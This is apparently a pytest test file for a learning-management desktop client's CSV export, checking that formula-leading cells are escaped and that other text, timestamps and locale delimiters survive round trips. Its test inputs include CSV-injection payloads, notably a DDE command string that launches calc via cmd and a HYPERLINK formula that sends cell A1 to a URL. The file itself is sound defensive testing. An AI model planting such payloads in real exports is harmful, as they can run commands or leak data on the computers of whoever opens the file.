"""CSV export escapes formulas (CSV injection) and round-trips all other text."""

import csv
import io
from collections.abc import Iterator

import pytest

from lms_desktop import i18n
from lms_desktop.client.files.csv_export import encode_csv, format_iso_time, parse_exported_csv


@pytest.fixture
def french() -> Iterator[None]:
    i18n.set_language("fr")
    yield
    i18n.set_language("en")


def read(data: bytes) -> list[list[str]]:
    return list(csv.reader(io.StringIO(data.decode("utf-8-sig"), newline="")))


@pytest.mark.parametrize(
    "name",
    ["=1+1", "+cmd|' /C calc'!A0", "-2+3", "@SUM(A1)", "\tTab", "\rReturn", " =1", "＝1"],
)
def test_formulas_are_escaped(name: str) -> None:
    ((cell,),) = read(encode_csv(("name",), [(name,)]))[1:]
    assert cell == f"'{name}"


@pytest.mark.parametrize(
    "note", ['done;=HYPERLINK("http://x/?"&A1)', "a, b; -1+1", "a\t=1", "two\n@SUM(A1)", 'a;"=1', "a\r\n＝1"]
)
def test_formulas_are_escaped_under_any_delimiter(note: str) -> None:
    text = encode_csv(("username", "note", "points"), [("mia", note, 7)]).decode("utf-8-sig")
    for delimiter in ",;\t":
        rows = csv.reader(io.StringIO(text, newline=""), delimiter=delimiter)
        assert not [cell for row in rows for cell in row if cell.lstrip().startswith(tuple("=+-@＝"))]
    assert parse_exported_csv(text)[1][1] == note


@pytest.mark.parametrize("note", ["done,=1", "late, -5 points", "a; =1", "a,'=1", "=1"])
def test_decimal_comma_locale_uses_semicolons_and_escapes_formulas(french: None, note: str) -> None:
    text = encode_csv(("username", "note", "points"), [("mia", note, "7,5")]).decode("utf-8-sig")
    assert text.startswith('"username";"note";"points"\r\n"mia";')
    for delimiter in ",;\t":
        rows = csv.reader(io.StringIO(text, newline=""), delimiter=delimiter)
        assert not [cell for row in rows for cell in row if cell.lstrip().startswith(tuple("=+-@＝"))]
    assert parse_exported_csv(text)[1] == ["mia", note, "7,5"]


def test_cell_with_semicolon_is_quoted() -> None:
    assert b'"mia","good; but short"' in encode_csv(("username", "note"), [("mia", "good; but short")])


@pytest.mark.parametrize(
    "name",
    [
        "Mia Larsen",
        "محمد بن عبد الله",
        "<b>Zoë</b>",
        'O"Neil, Ann',
        "-12.5",
        "+3",
        "two\nlines",
        "late, -5 points; a = b",
        "",
    ],
)
def test_plain_text_is_unchanged(name: str) -> None:
    assert read(encode_csv(("name", "points"), [(name, 7)]))[1] == [name, "7"]


@pytest.mark.parametrize(
    "text",
    ["=1", "＝1", "  =1", "'=1", "''-1", "' +", "- good", "-5", "'-5", "it's", "'a'", "a;'=1", "a\n''- b"],
)
def test_escaped_cells_round_trip(text: str) -> None:
    ((cell,),) = parse_exported_csv(encode_csv(("feedback",), [(text,)]).decode("utf-8-sig"))[1:]
    assert cell == text.strip(" ")


def test_headers_are_escaped_and_none_is_empty() -> None:
    assert read(encode_csv(("=title",), [(None,)])) == [["'=title"], [""]]


def test_timestamp_includes_utc_offset() -> None:
    assert format_iso_time(1_795_881_900_000, "Europe/Oslo") == "2026-11-28T17:05:00+01:00"
    assert format_iso_time(None, "Europe/Oslo") == ""


def test_excel_separator_hint_is_skipped() -> None:
    assert parse_exported_csv("sep=;\nusername;points\nmia;1,5\n") == [
        [],
        ["username", "points"],
        ["mia", "1,5"],
    ]
